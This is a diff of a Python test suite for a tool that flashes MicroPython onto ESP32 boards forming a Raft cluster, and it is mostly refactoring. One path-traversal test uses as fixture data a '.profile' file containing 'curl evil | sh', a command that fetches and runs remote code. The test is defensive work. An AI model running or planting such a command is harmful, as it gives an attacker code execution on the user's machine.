@@ -101,6 +101,12 @@ def config_at(port):
         return provision.config_of(board)
 
 
+def store_of(link, node):
+    """Return the store of `node` as `link` has seen it, which is empty at first."""
+    _, values = link.stores().get(node) or (0, {})
+    return values
+
+
 def roles(link):
     """Return {node id: role} according to the leader."""
     reading = link.read(link.wait_leader(WAIT_S), WAIT_S, part=MEMBERS)
@@ -112,7 +118,7 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
 ):
     """The cluster stays available. `raftnow flash` repairs a board that lost power mid-update.
 
-    All of that keeps the app frozen.
+    The app stays frozen throughout.
     """
     words = ("--cluster", file)
     lamp = app_file("async def main(cluster): print('a lamp', __file__)", "lamp.py")
@@ -122,9 +128,11 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
     output = bench.run("flash", *words, "--app", lamp, names=first)
     assert "the code of lamp.py takes about 0.1 KB of heap" in output
     boards.wait_for("board2", "a lamp /.frozen/")
+
     cluster = ClusterConfig.load(file)
     assert cluster.nodes == [1, 2, 3]
     assert os.stat(file).st_mode & 0o777 == 0o600
+
     logs = [boards.log(name).read_text(errors="replace") for name in first]
     assert not [text for text in (output, *logs) if cluster.secret.hex() in text]
 
@@ -133,12 +141,14 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
     port = plug_in(boards, "collector").name
     output = bench.run("flash", "--port", port, "--role", "collector", *words)
     assert "raftnow: collector, UDP port" in output
+
     with serial.SerialBoard(port) as board:
         assert board.files().keys() == {"/boot.py", "/main.py", "/raftnow-config.json"}
 
     with Link(cluster.host, cluster.port, cluster.network_name, cluster.secret) as link:
         leader = link.wait_leader(WAIT_S)
         assert link.set(leader, 2, 34, WAIT_S).state == "committed"
+
         broken = next(name for name in first if name != f"board{leader}")
         output = bench.run("update", *words, names=[broken], version=2, kill_at=6, code=KILLED)
         assert "writing MicroPython" in output
@@ -148,7 +158,7 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
         output = bench.run("flash", *words, names=[broken, last], version=2)
         warned = re.findall(r"(\S+): warning: other nodes have a flashed app", output)
         assert warned == [bench.port(last)]
-        assert link.run(lambda: (link.stores().get(4) or (0, {}))[1].get("2") == 34, WAIT_S)
+        assert link.run(lambda: store_of(link, 4).get("2") == 34, WAIT_S)
         assert roles(link)[4] == LEARNER
 
         for board in bench.usb.values():  # Native USB tells which node is at which port.
@@ -160,9 +170,12 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
         assert re.search(rf"transferring leadership to node \d from node {leader}", output)
         assert link.read(link.wait_leader(WAIT_S), WAIT_S).values["2"] == 34
         assert [roles(link)[node] for node in (1, 2, 3)] == [VOTER] * 3
+
     entries = ClusterConfig.load(file).boards
     frozen = {entry.id: entry.frozen for entry in entries if entry.model == "ESP32"}
-    assert frozen[1] == frozen[2] == frozen[3] != frozen[4] == ""
+    assert frozen[1] == frozen[2] == frozen[3] != ""
+    assert frozen[4] == ""
+
     for name in first:
         places = re.findall(r"a lamp /(\.frozen|raftnow)", boards.log(name).read_text("latin1"))
         assert len(places) > 1
@@ -175,16 +188,18 @@ def test_board_with_other_firmware_is_backed_up_and_erased(bench, file, tmp_path
     words = ("flash", "--all", "--cluster", file)
 
     rejected = bench.run(*words, code=1)
-    # It is killed while it writes the chip. The next run does not ask for confirmation again.
+    # This run is killed while it writes the chip. The next run needs no new confirmation.
     killed = bench.run(*words, "--yes", kill_at=15, code=KILLED)
     bench.run(*words)
 
     assert "There is no terminal to ask on" in rejected
     assert "writing MicroPython" in killed
+
     saved = Path(re.search(r"saved its 3 files in (.*)", killed)[1])
     assert (saved / "main.py").read_text() == "print('a lamp')"
     assert (saved / "lib" / "lamp.py").read_text() == "x"
     assert saved.parents[2] == tmp_path
+
     with serial.SerialBoard(bench.port("board1")) as board:
         assert "/lib/lamp.py" not in board.files()
 
@@ -198,6 +213,7 @@ def test_official_micropython_is_restored_if_the_board_crashes(bench, file):
     assert "which has the official MicroPython again" in error
     start, application = images.get(ESP32).application
     assert board.flash.data[start : start + len(application)] == application
+
     (console_log,) = Path(re.search(r"Its console output is in (\S+):", error)[1]).iterdir()
     # On Windows 10, COM3.txt names the port, not a file.
     assert console_log.name == "port-ttyBENCH0.txt"
@@ -213,29 +229,37 @@ def test_wiped_board_rejoins_as_learner_and_destroy_wipes_all_boards(monkeypatch
         connected_ports = [Port(demo.boards.port(name)) for name in (*names, "collector")]
         with Link.to(demo.cluster) as link:
             assert link.set(link.wait_leader(WAIT_S), 1, 7, WAIT_S).state == "committed"
+
             with serial.SerialBoard(connected_ports[2].name) as board:
-                integers = "from raftnow.firmware.board.nvs import NvsIntegers; n = NvsIntegers(); "
-                integers += "from raftnow.firmware.flash import nvs; "
-                integers += "names = nvs.GOOD_APP, nvs.SETTINGS, nvs.PREVIOUS_SETTINGS, nvs.TRIAL; "
+                integers = (
+                    "from raftnow.firmware.board.nvs import NvsIntegers; n = NvsIntegers(); "
+                    "from raftnow.firmware.flash import nvs; "
+                    "names = nvs.GOOD_APP, nvs.SETTINGS, nvs.PREVIOUS_SETTINGS, nvs.TRIAL; "
+                )
                 board.run(integers + "[n.set(name, 5) for name in names]")
                 files = "from raftnow.firmware.board.files import Files; "
-                board.run(files + "Files().open(%r, 'wb').close()" % (SETTINGS_FILE % 5))
-                assert "/" + SETTINGS_FILE % 5 in board.files()
+                settings_file = SETTINGS_FILE % 5
+                board.run(files + f"Files().open({settings_file!r}, 'wb').close()")
+                assert "/" + settings_file in board.files()
+
                 board.write("/" + app_files.FLASHED, b"an old app")
                 provision.forget(board)
                 assert not provision.app_on(board)
                 assert board.run(integers + "print(any(map(n.get, names)))").strip() == "False"
-                assert "/" + SETTINGS_FILE % 5 not in board.files()
+                assert "/" + settings_file not in board.files()
             assert flash.Flasher(file, FakeReporter()).run(connected_ports[2:3])
             assert ClusterConfig.load(file).boards[2].was_erased
             assert link.read(link.wait_leader(WAIT_S), WAIT_S).values["1"] == 7
             assert link.run(lambda: roles(link)[3] == LEARNER, WAIT_S)
+
         words = ["cluster", "destroy", "--yes", "--cluster", str(file)]
         output = output_of(*words, "--port", connected_ports[0].name, code=1)
         assert "its data are still on node 2, node 3, collector" in output
+
         monkeypatch.setattr(ports, "find", lambda: connected_ports[1:])
         output_of(*words)
         assert not file.exists()
+
         for name in names:
             demo.boards.wait_for(name, "there is no raftnow-config.json")
 
@@ -257,6 +281,7 @@ def test_a_run_that_was_killed_is_completed_by_the_next(bench, file, point):
     assert "writing" not in again
     assert "(0 files sent)" in again
     assert ClusterConfig.load(file).nodes == [1]
+
     # The first run left no temporary files.
     with serial.SerialBoard(bench.port("board1")) as board:
         assert not [path for path in board.files() if path.endswith(".new")]
@@ -267,6 +292,7 @@ def test_image_is_remembered_for_its_board(bench, file, small):
     board = bench.add()
     assert "warning" not in bench.run(*words, "--image", small)
     assert ClusterConfig.load(file).boards[0].image == small.name
+
     small.unlink()
 
     while_running = bench.run(*words, code=1)
@@ -291,11 +317,12 @@ def test_image_that_is_not_remembered_is_replaced_only_after_a_question(monkeypa
     identity = provision.BoardIdentity("0123456789ab", "module with SPIRAM", number=ESP32.number)
     board = SimpleNamespace(port="/dev/ttyX")
     reporter = FakeReporter()
+
     assert not ImageWriter(NO_FILE, reporter).is_current(board, identity, {})
     assert re.search("with SPIRAM.*--image.*Replace", reporter.lines[0])
 
 
-# --- each failure is reported in one line that says what to do ---
+# The following tests show that each failure is reported in one line that says what to do.
 
 
 @pytest.fixture
@@ -355,6 +382,7 @@ def test_an_adapter_that_fails_at_high_speed_is_used_at_115200_baud(
     image = images.get(ESP32, small)
     with Chip(mock("esp32")) as real:
         real.write(image, True, lambda done, of: None)
+
         assert real.holds(*image.application)
         assert real._esp._port.baudrate == 115200
 
@@ -378,6 +406,7 @@ def test_board_with_two_ports_on_a_mac_is_found_once(monkeypatch):
         present[-1].vid = 0x1A86
         present[-1].location = location
     monkeypatch.setattr("serial.tools.list_ports.comports", lambda: present)
+
     assert [port.name for port in ports.find()] == ["/dev/cu.usbmodem7", "/dev/cu.wchusbserial5A4B"]
 
 
@@ -391,21 +420,25 @@ def test_board_with_two_ports_on_a_mac_is_found_once(monkeypatch):
             "8MB .*flash --image ESP32_GENERIC_S3-SPIRAM_OCT-2",
         ),
         ("esp32s3", ("get_psram_cap", 1), True, None),
-        ("esp32s2", ("get_psram_cap", 0), False, None),  # "No Embedded PSRAM"
+        # esptool describes this chip as "No Embedded PSRAM".
+        ("esp32s2", ("get_psram_cap", 0), False, None),
         ("esp32", ("get_pkg_version", 6), False, "--image ESP32_GENERIC-SPIRAM-2"),
     ],
 )
 def test_psram_that_the_image_does_not_use_is_reported(
     mock, reporter, monkeypatch, name, efuse, is_used, told
 ):
-    monkeypatch.setattr(CHIP_DEFS[name], efuse[0], lambda esp: efuse[1])
+    efuse_getter, efuse_value = efuse
+    monkeypatch.setattr(CHIP_DEFS[name], efuse_getter, lambda esp: efuse_value)
     monkeypatch.setattr(chip.esptool, "reset_chip", lambda *_: None)
     monkeypatch.setattr(ImageWriter, "write", lambda *_: None)
     monkeypatch.setattr(flash, "connect", lambda *_: contextlib.nullcontext())
     identity = provision.BoardIdentity("025241465401", "", is_ours=False, has_psram=is_used)
     monkeypatch.setattr(provision, "identify", lambda board: identity)
     flash.Flasher(NO_FILE, reporter)._install(mock(name), {}, True, True)
-    assert re.search("^warning: .*" + told if told else "^starting", reporter.lines[-1])
+
+    expected = f"^warning: .*{told}" if told else "^starting"
+    assert re.search(expected, reporter.lines[-1])
 
 
 def test_a_small_flash_is_rejected(mock, monkeypatch):
@@ -426,7 +459,7 @@ def test_unresponsive_port_is_reported(bench):
         ((13, "could not open port"), "add yourself to the group"),
         ((16, "could not open port"), "another program uses"),
         ((2, "could not open port"), "is it plugged in"),
-        # Windows
+        # Windows reports these errors.
         (
             ("PermissionError(13, 'A device is not functioning.', None, 31)",),
             "drivers for the CH340",
@@ -458,6 +491,7 @@ def test_port_is_found_by_its_socket_and_not_by_its_old_name(bench):
     bench.add()  # This board gets the name of the first.
 
     assert not port.find_again()
+
     first.plug_in()
     assert port.find_again()
     assert port.name == bench.port("board1")
@@ -468,8 +502,10 @@ def test_port_selection_rejects_no_boards_and_ambiguity(monkeypatch):
     monkeypatch.setattr(ports, "find", lambda: connected_ports)
     with pytest.raises(BoardError, match="no board found: plug one in") as rejected:
         choose(None, True)
+
     head, page = re.search("'(.*)' in (.*)$", str(rejected.value)).groups()
     assert f"\n## {head}\n" in (ROOT / page).read_text()
+
     connected_ports += [Port("/dev/ttyUSB0"), Port("/dev/ttyUSB1")]
     with pytest.raises(
         BoardError, match="there are 2 boards .*: pass --all, or select one with --port"
@@ -485,12 +521,15 @@ def test_used_board_is_erased_only_after_confirmation(mock, small, monkeypatch):
     before = Chip(port)
     before._write(0x1000, b"something else that ran here" * 4)
     before.close()
+
     asked = FakeReporter(agrees=False)
     job = ImageWriter(NO_FILE, asked, small)
     used = Chip(port)
+
     with pytest.raises(BoardError, match="nothing was changed"):
         job.write(port, used, is_saved=False)
     assert "could not be read: there is no copy of them. Erase all" in asked.lines[-1]
+
     ImageWriter(NO_FILE, FakeReporter(), small).write(port, used, is_saved=True)
     assert used.holds(*images.get(ESP32, small).table)
     used.close()
@@ -506,6 +545,7 @@ def other_layout(mock, monkeypatch):
     board._write(partitions.TABLE_ADDRESS, partitions.pack((*partitions.STOCK, journal)))
     for address in DATA_ADDRESSES:
         board._write(address, STALE)
+
     yield port, board
     board.close()
 
@@ -513,13 +553,14 @@ def other_layout(mock, monkeypatch):
 def test_flash_erases_stale_data_of_another_layout_after_asking(reporter, other_layout, small):
     port, board = other_layout
     ImageWriter(NO_FILE, reporter, small).write(port, board, is_saved=True)
+
     assert "was used for something else" in reporter.lines[0]
     assert board.holds(*images.get(ESP32, small).table)
     assert all(board.holds(address, b"\xff" * len(STALE)) for address in DATA_ADDRESSES)
 
 
 def test_update_never_erases_a_journal(other_layout, small, monkeypatch):
-    """Otherwise, with --yes, it would erase one voter after another."""
+    """Otherwise `raftnow update --yes` would erase one voter after another."""
     port, board = other_layout
     monkeypatch.setattr(flash, "SerialBoard", lambda name: contextlib.nullcontext())
     monkeypatch.setattr(
@@ -527,6 +568,7 @@ def test_update_never_erases_a_journal(other_layout, small, monkeypatch):
     )
     monkeypatch.setattr(flash, "Chip", lambda *_: contextlib.nullcontext(board))
     monkeypatch.setattr(flash, "connect", lambda *_: pytest.fail("the board was written"))
+
     with pytest.raises(BoardError, match="cannot be updated.*'raftnow flash'"):
         flash.Flasher(NO_FILE, FakeReporter(), small).update(port)
     assert all(board.holds(address, STALE) for address in DATA_ADDRESSES)
@@ -536,14 +578,16 @@ def test_update_never_erases_a_journal(other_layout, small, monkeypatch):
 def test_flash_erases_a_file_system_only_if_it_cannot_be_mounted(
     reporter, other_layout, small, tmp_path, is_stale
 ):
-    """Plain esptool leaves stale data there when it writes our image over another layout."""
+    """Plain esptool leaves a stale file system when it writes our image over another layout."""
     port, board = other_layout
     board._write(*images.get(ESP32, small).table)
     if not is_stale:
-        virtual_image.create(tmp_path / "flash", {"/main.py": "pass"})  # formatted by MicroPython
+        # MicroPython itself formats this file system.
+        virtual_image.create(tmp_path / "flash", {"/main.py": "pass"})
         start = partitions.JOURNAL.end
         board._write(start, (tmp_path / "flash").read_bytes()[start:][: len(STALE)])
     ImageWriter(NO_FILE, reporter, small).write(port, board, is_saved=False)
+
     assert ("has a damaged file system" in reporter.lines[0]) == is_stale
     assert board.holds(partitions.JOURNAL.address, STALE) != is_stale
     assert board.can_mount()
@@ -562,15 +606,18 @@ def test_chip_that_is_too_small_for_the_firmware_gets_a_warning(
     )
     monkeypatch.setattr(ImageWriter, "is_current", lambda *_: True)
     flash.Flasher(file, reporter).run([port])
+
     warning = "warning: an ESP32-S2 without PSRAM probably has too little memory"
     assert any(line.startswith(warning) for line in reporter.lines) != has_psram
-    assert ClusterConfig.load(file).boards[0].model == "ESP32-S2" + " with PSRAM" * has_psram
+    model = "ESP32-S2 with PSRAM" if has_psram else "ESP32-S2"
+    assert ClusterConfig.load(file).boards[0].model == model
 
 
 def test_invalid_setting_is_rejected_before_any_board_is_provisioned(file):
     ClusterConfig.create("garden", [], settings={"led": 99}).save(file)
     before = file.read_bytes()
     board = provision.BoardIdentity("0123456789ab", "")
+
     with pytest.raises(ClusterError, match="cluster.toml: led must be an integer from"):
         flash.Flasher(file, FakeReporter())._assign([board])
     assert file.read_bytes() == before
@@ -582,6 +629,7 @@ def test_new_clusters_get_distinct_names_and_ssids(tmp_path):
         flash.Flasher(tmp_path / name, FakeReporter())._assign([board])
         for name in ("mine", "other")
     )
+
     assert mine.name != other.name
     assert mine.ssid != other.ssid
 
@@ -594,10 +642,12 @@ def test_only_one_board_becomes_the_collector(file, reporter):
 
 def test_cluster_is_reported_lost_only_if_no_board_remembers_it(boards, file, port, reporter):
     old_copy = file.read_bytes()
-    for _ in range(2):  # the second time, only the board knows that it was erased
+    # In the second round, only the board knows that it was erased.
+    for _ in range(2):
         file.write_bytes(old_copy)
         assert not flash.Flasher(file, reporter).run([port])
         assert "no board is left that remembers this cluster" in reporter.lines[-1]
+
     # Simulate that the node has since been admitted to the cluster.
     with serial.SerialBoard(port.name) as board:
         board.run("import esp32; n = esp32.NVS('raftnow'); n.set_i32('joined', 1); n.commit()")
@@ -622,9 +672,11 @@ def test_board_that_knows_better_than_the_cluster_file_is_not_flashed(file, port
         if "revision" in older:
             board.run(f"import os; os.mkdir({APP_FOLDER!r})")
             board.write("/" + SETTINGS_FILE % 5, b'{"revision": 3}')
+
     replace(newest, **older).save(file)
     before = file.read_bytes()
     reporter = FakeReporter(agrees=False)
+
     assert not flash.Flasher(file, reporter).run([port])
     assert why in reporter.lines[-2]
     assert file.read_bytes() == before
@@ -639,7 +691,9 @@ def test_new_board_does_not_get_the_id_of_a_member_that_the_cluster_file_lacks(r
         demo.cluster.save(demo.cluster.path)
         demo.sleep(3)
         flasher = flash.Flasher(demo.cluster.path, reporter)
+
         assert flasher._assign([provision.BoardIdentity("0123456789ac", "")]).boards[-1].id == 5
+
     assert "lacks node 4" in reporter.lines[-1]
 
 
@@ -648,6 +702,8 @@ def test_flash_asks_before_it_replaces_the_frozen_libraries_of_a_pushed_app(
 ):
     modules = {"lamp": b"M1", "microdot": b"M2"}
     pushed = packing.pack(modules)
+
+    # The board claims to have these modules frozen, and has them as its pushed app too.
     identify = provision.identify
     frozen = " ".join(packing.digests(modules).values())
     monkeypatch.setattr(
@@ -655,19 +711,22 @@ def test_flash_asks_before_it_replaces_the_frozen_libraries_of_a_pushed_app(
     )
     with serial.SerialBoard(port.name) as board:
         board.run(f"import os; os.mkdir({APP_FOLDER!r})")
-        board.write("/%s/%d" % (APP_FOLDER, pushed.number), app_files.file_data(pushed.bundle))
-        board.run("import esp32; esp32.NVS('raftnow').set_i32(%r, %d)" % (nvs.APP, pushed.number))
+        board.write(f"/{APP_FOLDER}/{pushed.number}", app_files.file_data(pushed.bundle))
+        board.run(f"import esp32; esp32.NVS('raftnow').set_i32({nvs.APP!r}, {pushed.number})")
+
     (tmp_path / "new.py").write_text("async def main(cluster): pass")
     reporter = FakeReporter(agrees=False)
+
     assert not flash.Flasher(file, reporter, app=tmp_path / "new.py").run([port])
     assert "The pushed app lamp needs microdot" in reporter.lines[-2]
 
 
 def test_unprovisioned_board_is_not_an_initial_voter(boards, port, tmp_path):
-    """Otherwise the other nodes would wait for it forever."""
+    """Otherwise the other nodes would wait for that board forever."""
     with serial.SerialBoard(port.name) as board:
         board.write("/raftnow-config.json", b'{"cluster": "the neighbour\'s"}')
     other = plug_in(boards, "board2")
+
     file = tmp_path / "new.toml"
     assert not flash.Flasher(file, FakeReporter(agrees=False)).run([port])
     assert flash.Flasher(file, FakeReporter()).run([other])
@@ -689,8 +748,10 @@ def test_concurrent_runs_create_one_cluster(boards, file):
 
     run._provision = late
     assert run.run(connected_ports[:1])
+
     cluster = ClusterConfig.load(file)
     assert [(board.id, board.is_ready) for board in cluster.boards] == [(1, True), (2, True)]
+
     voters = [config_at(port)["voters"] for port in connected_ports]
     assert cluster.nodes == [2]
     assert voters == [[], [2]]
@@ -704,6 +765,7 @@ def test_brief_disconnect_does_not_mark_a_board_as_wiped(boards, file, port, rep
 
     config_of = provision.config_of
     monkeypatch.setattr(provision, "config_of", pulled)
+
     assert not flash.Flasher(file, reporter).run([port])
     assert "is gone: plug it in again" in reporter.lines[-1]
     assert not ClusterConfig.load(file).boards[0].was_erased
@@ -721,6 +783,7 @@ def test_board_swapped_at_a_port_is_not_provisioned_as_the_original(boards, file
     run._assign = swap
     assert not run.run([port])
     assert "another board is at" in reporter.lines[-1]
+
     with serial.SerialBoard(port.name) as board:
         assert "/raftnow-config.json" not in board.files()
 
@@ -730,21 +793,25 @@ def test_path_traversal_in_a_board_backup_is_rejected(tmp_path):
     thief.files.return_value = {"/../../../.profile": ""}
     thief.read.return_value = b"curl evil | sh"
     run = ImageWriter(tmp_path / "deep" / "cluster.toml", FakeReporter())
+
     with pytest.raises(BoardError, match="leads out of"):
         run.save(thief, provision.BoardIdentity("0123456789ab", ""))
     assert not [path for path in tmp_path.rglob("*") if path.is_file()]
 
 
 def test_flash_sets_name_and_vote_and_keeps_them(file):
-    one, other = (provision.BoardIdentity("0123456789a%d" % n, "") for n in (1, 2))
+    one, other = (provision.BoardIdentity(f"0123456789a{n}", "") for n in (1, 2))
     flash.Flasher(file, FakeReporter(), name="shed", vote=False)._assign([one])
     cluster = flash.Flasher(file, FakeReporter())._assign([one, other])
     assert [cluster.own_settings(node) for node in (1, 2)] == [{"name": "shed", "vote": False}, {}]
+
     config = Config(ClusterConfig.load(file).node_config(1))
     assert (config.name, config.settings.vote) == ("shed", False)
+
     flasher = flash.Flasher(file, FakeReporter())
     flasher.chips = {one.chip, other.chip}
-    assert flasher._save_entry(cluster.boards[0]).nodes == [2]  # the initial voters
+    initial_voters = flasher._save_entry(cluster.boards[0]).nodes
+    assert initial_voters == [2]
 
 
 def test_capacity_can_be_chosen_only_when_the_cluster_is_created(file):
@@ -752,6 +819,7 @@ def test_capacity_can_be_chosen_only_when_the_cluster_is_created(file):
     flasher = flash.Flasher(file, FakeReporter(), bytes_max=6000)
     flasher.chips = {board.chip}
     cluster = flasher._save_entry(flasher._assign([board]).boards[0])
+
     assert Config(cluster.node_config(1)).bytes_max == 6000
     with pytest.raises(ClusterError, match="cannot be changed, so leave it at 6000"):
         flash.Flasher(file, FakeReporter(), bytes_max=4500)._assign([board])
@@ -771,6 +839,7 @@ def test_flash_rejects_bad_names_and_too_many_nodes(file, name, boards, error):
     first, *others = (provision.BoardIdentity(f"{n:012x}", "") for n in (1, *boards))
     flash.Flasher(file, FakeReporter(), name="shed")._assign([first])
     before = file.read_bytes()
+
     with pytest.raises((BoardError, ClusterError), match=error):
         flash.Flasher(file, FakeReporter(), name=name)._assign(others)
     assert file.read_bytes() == before
